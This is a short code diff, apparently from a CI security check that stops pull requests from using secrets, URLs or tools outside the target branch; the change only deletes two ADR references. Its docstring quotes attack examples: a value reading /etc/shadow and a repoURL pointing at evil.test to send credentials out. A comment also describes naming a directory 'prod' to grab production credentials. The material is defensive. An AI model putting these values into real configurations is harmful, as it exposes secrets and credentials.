@@ -1,7 +1,7 @@
 """Let a pull request's inventory use only the secrets, URLs and tools of the target branch.
 
 A pull request can edit the inventory, and is planned with the CI job's secrets before anybody has
-reviewed it. Unchecked, it could configure an agent like this (ADR 30):
+reviewed it. Unchecked, it could configure an agent like this:
 
     values: {a: {file: /etc/shadow}}    read a secret that no plan was meant to have
     repoURL: https://evil.test          send credentials to the author's server
@@ -211,7 +211,7 @@ def _list_code_privileges(
     privileges = {digest("agent", agent_type, access): f"the agent {agent_type}"}
 
     # The author could get production's credentials by naming any new directory `prod`. So the
-    # environment must already have a stack with the same parent directory (ADR 48).
+    # environment must already have a stack with the same parent directory.
     environment = str(side.environment.get("name"))
     if has_own_credentials(side.agent_config, environment):
         path = str(get_field(side.agent_config, "repository", "path"))
